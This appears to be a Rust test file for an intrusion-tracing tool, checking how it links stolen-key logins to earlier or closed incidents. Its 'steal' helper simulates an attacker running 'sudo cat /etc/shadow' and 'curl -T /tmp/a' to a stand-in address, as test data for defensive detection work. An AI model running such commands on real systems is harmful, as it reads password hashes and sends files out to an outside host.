//! What people have settled stays out of the story of the next intruder.

use catalogue::trace::{Cover, Response};

use super::*;

const HOTEL: &str = "198.51.100.9";

/// Somebody with Ann's key reads the password hashes on `web`, and sends a file away.
fn steal(site: &mut Site, second: i64, user: &str, address: &str) -> Lead {
    let session = site.login("web", (second, second + 60), user, address, user);
    site.sudo("web", second + 10, user, &session, "/usr/bin/cat /etc/shadow");
    site.sudo(
        "web",
        second + 20,
        user,
        &session,
        &format!("/usr/bin/curl -T /tmp/a {address}"),
    );
    Lead {
        host: Some("web".to_owned()),
        time_ms: Some(ALERT_MS + second * SECOND),
        addresses: vec![address.to_owned()],
        accounts: vec![user.to_owned()],
        is_signal: true,
        ..Lead::default()
    }
}

fn addresses(traced: &Traced) -> Vec<&str> {
    let visits = traced.visits.iter();
    visits.filter_map(|visit| visit.address.as_deref()).collect()
}

#[test]
fn login_with_a_precedent_does_not_join_an_intruder_with_the_same_key() {
    let mut site = Site::new();
    site.is_judged_by_authority = true;
    let own = steal(&mut site, -3_000, "ann", HOTEL);
    let asked = site.trace_from(own.clone()).attributions.unwrap().remove(0);
    let intruder = steal(&mut site, -100, "ann", STRANGER);
    assert_eq!(addresses(&site.trace_from(intruder.clone())), [HOTEL, STRANGER]);

    let cover = Cover {
        origin: asked.origin.unwrap(),
        doubts: asked.doubts.into_iter().collect(),
        deeds: Some(asked.deeds.into_iter().collect()),
    };
    site.precedents.push((1, cover));
    // The trace of the incident, from which its plan is made, judges by the deeds.
    for is_judged_by_authority in [true, false] {
        site.is_judged_by_authority = is_judged_by_authority;
        let traced = site.trace_from_all(&[own.clone(), intruder.clone()]);
        assert_eq!(addresses(&traced), [STRANGER], "{is_judged_by_authority}");
    }
}

#[test]
fn intruder_of_a_closed_incident_does_not_hide_the_next_signal_of_their_host() {
    let mut site = Site::new();
    site.is_judged_by_authority = true;
    steal(&mut site, -3_000, "eve", STRANGER);
    let next = steal(&mut site, -100, "ann", HOTEL);
    assert!(addresses(&site.trace_from(next.clone())).contains(&STRANGER));

    site.closed_ms.insert("web".to_owned(), ALERT_MS - 1_000 * SECOND);
    let traced = site.trace_from(next);
    assert_eq!(
        (traced.response(), addresses(&traced)),
        (Some(Response::AskOrPage), vec![HOTEL])
    );
}

#[test]
fn program_below_make_keeps_its_signs() {
    let mut site = Site::new();
    site.add("web", -86_400, EventKind::Source, "", "record");
    let session = site.login("web", (-60, 60), "ann", STRANGER, "ann");
    let row = site.add("web", -5, EventKind::Command, "ann", "/tmp/x");
    let programs = ["/tmp/x", "/usr/bin/make", "/usr/bin/bash"];
    (row.session, row.pid, row.path) = (Some(session), Some(9), Some("/tmp/x".to_owned()));
    (row.source, row.first_seen_ms) = ("record".to_owned(), Some(row.time_ms));
    row.lineage = Some([9, 8, 7].map(|pid| format!("{pid}@{}", row.time_ms)).into());
    row.programs = Some(programs.map(str::to_owned).into());
    let traced = site.trace("web", STRANGER);
    let signs = Vec::from_iter(traced.steps.iter().flat_map(|step| &step.signs));
    assert!(
        signs.contains(&&"runs_temporary".to_owned()),
        "{:?}",
        steps(&traced)
    );
}

#[test]
fn story_of_a_returning_intruder_begins_after_the_closed_incident() {
    let mut site = Site::new();
    site.is_judged_by_authority = true;
    steal(&mut site, -3_000, "ann", STRANGER);
    let again = steal(&mut site, -100, "ann", HOTEL);
    site.closed_ms.insert("web".to_owned(), ALERT_MS - 1_000 * SECOND);
    assert_eq!(addresses(&site.trace_from(again)), [HOTEL]);
}
